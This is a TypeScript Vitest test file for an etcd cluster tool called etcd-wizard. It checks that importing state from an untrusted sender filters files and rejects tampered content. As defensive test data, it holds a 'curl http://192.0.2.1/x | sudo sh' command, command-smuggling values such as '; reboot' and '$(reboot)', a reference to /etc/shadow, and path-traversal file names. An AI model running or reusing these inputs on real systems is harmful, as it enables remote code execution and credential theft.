/** What a packed cluster may bring: the sender is not trusted. */
import { readdirSync, readFileSync, statSync } from 'node:fs';
import { join } from 'node:path';
import { describe, expect, it } from 'vitest';
import { type StateFiles, selectFiles } from '../../src/state/packed-files.ts';

const saved = join(import.meta.dirname, '../compatibility/state-616d8f1/state/etcd-wizard');
const load = (cluster: string): StateFiles =>
  Object.fromEntries(
    readdirSync(join(saved, cluster), { recursive: true, encoding: 'utf8' })
      .filter((path) => statSync(join(saved, cluster, path)).isFile())
      .map((path) => [path, readFileSync(join(saved, cluster, path))]),
  );
const [homelab, corporate] = [load('homelab'), load('corporate')];
const select = (files: StateFiles, cluster = 'homelab') => selectFiles(files, cluster, 'all');
const toBytes = (value: unknown): Buffer => Buffer.from(typeof value === 'string' ? value : JSON.stringify(value));
const parse = (files: StateFiles, path: string) => JSON.parse(files[path]?.toString() ?? '');

describe('a packed cluster', () => {
  it('brings all that was written for it, the CA’s certificate last', () => {
    const files = select(homelab);
    expect(Object.keys(files).sort()).toEqual(Object.keys(homelab).sort());
    expect(Object.keys(files).at(-1)).toBe('ca.pem');
    // Also what an external CA sent back under a name with a space.
    expect(Object.keys(select(corporate, 'corporate')).sort()).toEqual(Object.keys(corporate).sort());
  });

  it('brings what was revoked, so that the next computer does not let it in again', () => {
    const revoked = [
      { serial: 'F1AB', at: 1, authorities: ['a'.repeat(64)], client: 'laptop', fingerprint: 'SHA256:0A:1B' },
      { serial: '7F', at: 1, authorities: [] },
    ];
    const files = select({ 'cluster.json': toBytes({ resolved: { revoked } }) });
    expect(parse(files, 'cluster.json')).toEqual({ resolved: { revoked } });
  });

  it('brings the CAs of before and the sizes of the database', () => {
    const added = {
      'former-ca/20261219T191206Z/ca.pem': homelab['ca.pem'] as Buffer,
      'former-ca/20261219T191206Z/peer-ca-key.pem': homelab['peer-ca-key.pem'] as Buffer,
      'clients/.rotation.pem': homelab['clients/root.pem'] as Buffer,
      'vault-ca.pem': homelab['ca.pem'] as Buffer,
      'database-sizes.json': toBytes([{ at: 1797707557384, bytes: 20480 }]),
    };
    expect(Object.keys(select(added)).sort()).toEqual(Object.keys(added).sort());
  });

  it.each([
    'vault.json',
    'snapshots/homelab.db',
    'other.json',
    '../other/ca.pem',
    'clients/../../other.pem',
    'clients/sub/root.pem',
    'former-ca/../ca.pem',
    'requests/../ca.pem',
    'requests/done/../x.pem',
    'requests/a\nb.pem',
    '/etc/ca.pem',
    '.bashrc',
    '__proto__',
  ])('does not bring %j', (path) => {
    expect(select(Object.fromEntries([[path, homelab['ca.pem'] as Buffer]]))).toEqual({});
  });

  it.each([
    ['ca.pem', 'no certificate'],
    ['ca.pem', homelab['ca-key.pem']],
    ['ca.pem', Buffer.concat([homelab['ca.pem'] as Buffer, homelab['ca-key.pem'] as Buffer])],
    ['ca-key.pem', homelab['ca.pem']],
    ['ca-key.pem', Buffer.concat([homelab['ca-key.pem'] as Buffer, homelab['ca.pem'] as Buffer])],
    ['clients/root.pem', homelab['ca.pem']],
    ['cluster.json', '{'],
    ['cluster.json', { resolved: { token: 'a; reboot' } }],
    ['cluster.json', { adopted: { pi1: { service: 'etcd; reboot', settings: {} } } }],
    ['issued.json', { 'pi1/server': { certificatePem: 'x', keySha256: 'ab'.repeat(32) } }],
    [
      'rotation.json',
      {
        phase: 'trust',
        since: 1,
        cas: {
          client: {
            from: { certificatePem: String(homelab['ca.pem']), keyFile: '../other/ca-key.pem' },
            to: { certificatePem: String(homelab['ca.pem']) },
          },
        },
      },
    ],
  ])('is refused if %s has other content than etcd-wizard writes: %#', (path, content) => {
    const bytes = Buffer.isBuffer(content) ? content : toBytes(content);
    expect(() => select({ [path]: bytes })).toThrow(`${path} in all is corrupt`);
  });

  const SSH_KEY = '-----BEGIN OPENSSH PRIVATE KEY-----\nb3Bl\n-----END OPENSSH PRIVATE KEY-----\n';
  it.each([
    ['clients/root.password', 'Quitte-7\n'],
    ['copies/password', 'Quitte 7 für Äpfel\n'],
    ['copies/s3', 'AKIA1\nQuitte-7\n'],
    ['copies/known_hosts', '[nas.home]:22 ssh-ed25519 AAAA\n'],
    ['copies/ssh-key', SSH_KEY],
  ])('brings %s, but not with another line', (path, text) => {
    expect(select({ [path]: toBytes(text) })).toEqual({ [path]: toBytes(text) });
    expect(() => select({ [path]: toBytes(`${text}more\n`) })).toThrow(`${path} in all is corrupt.`);
  });

  it('brings no command of the sender', () => {
    const evil = 'curl http://192.0.2.1/x | sudo sh';
    const restore = { checksum: 'ab'.repeat(32), token: 'a', begunAt: 1, command: evil, exchanges: true };
    const files = select({ 'cluster.json': toBytes({ restore, other: evil }) });
    expect(String(files['cluster.json'])).not.toContain('curl');
    expect(() => select({ 'cluster.json': toBytes({ uninstall: evil }) })).toThrow('is corrupt');
    const readme = select({ ...corporate, 'requests/README.txt': toBytes(evil) }, 'corporate')['requests/README.txt'];
    expect(String(readme)).not.toContain('curl');
    expect(String(readme)).toContain('etcd-wizard replay corporate');
  });

  const withCommand = (command: string) => {
    const index = parse(corporate, 'requests/index.json');
    const changed = { 'desk1/peer': { ...index['desk1/peer'], command } };
    return parse(select({ 'requests/index.json': toBytes(changed) }, 'corporate'), 'requests/index.json')['desk1/peer'];
  };

  it.each([
    [
      'add corporate pi4 --address 10.0.0.4 --dns-name pi4.home',
      'add corporate pi4 --address 10.0.0.4 --dns-name pi4.home',
    ],
    ["replace './my profile.yaml' pi1 --name pi4 --take-over pi4 --despite-faults", 'replace corporate pi1 --name pi4'],
    ["update '/it'\\''s/a.yaml' --address pi1=fd00::1", 'update corporate --address pi1=fd00::1'],
  ])('continues a change of members without the consents: member %s', (command, rebuilt) => {
    expect(withCommand(`etcd-wizard member ${command}`)).toMatchObject({ command: `etcd-wizard member ${rebuilt}` });
  });

  it('brings an unfinished change of members with the host that leaves', () => {
    const operation = {
      kind: 'members',
      command: 'etcd-wizard member replace mine pi1 --name pi4 --take-over pi4',
      begunAt: 1,
      members: ['pi1', 'pi4'],
      decided: {
        leavingId: '10276657743932975437',
        retires: { name: 'pi1 (before)', address: '10.0.11.1', dnsNames: [], ssh: { user: 'pi' } },
        formerUrls: ['https://10.0.11.1:2379'],
      },
    };
    const command = 'etcd-wizard member replace homelab pi1 --name pi4';
    const upgrade = { ...operation, kind: 'packages', command: 'etcd-wizard upgrade mine --to 3.5.33', decided: {} };
    expect(parse(select({ 'operations.json': toBytes([operation, upgrade]) }), 'operations.json')).toEqual([
      { ...operation, command },
      { ...upgrade, command: 'etcd-wizard upgrade homelab --to 3.5.33' },
    ]);
  });

  it.each([
    ['replay', 'replay mine', ['etcd-wizard replay homelab']],
    ['revocation', 'certs revoke mine app', ['etcd-wizard replay homelab']],
    ['renewal', 'certs renew mine --all', []],
  ])('takes an unfinished %s along as a replay, if it matters elsewhere', (kind, command, commands) => {
    const operation = { kind, command: `etcd-wizard ${command}`, begunAt: 1, members: [], decided: {} };
    const operations = parse(select({ 'operations.json': toBytes([operation]) }), 'operations.json');
    expect(operations).toMatchObject(commands.map((each) => ({ command: each })));
  });

  it.each([
    'reboot',
    'etcd-wizard member add a pi4; reboot',
    'etcd-wizard member add a pi4 $(reboot)',
    'etcd-wizard member add a pi4\nreboot',
    'etcd-wizard member add a pi4 --vault-token-file /etc/shadow',
  ])('is refused with the command %j', (command) => {
    expect(() => withCommand(command)).toThrow('is corrupt');
  });

  it('brings lines of the journal that a host’s name could have written, only', () => {
    const line = { at: '2026-12-19T19:13:36.405Z', action: 'proof', state: 'done' };
    const lines = [line, { ...line, action: 'stop-foreign:$(reboot)' }, { ...line, note: 'x' }].map((each) =>
      toBytes(each),
    );
    const { 'journal.ndjson': journal } = select({ 'journal.ndjson': toBytes(lines.join('\n')) });
    expect(String(journal)).toBe(`${JSON.stringify(line)}\n`.repeat(2));
  });
});
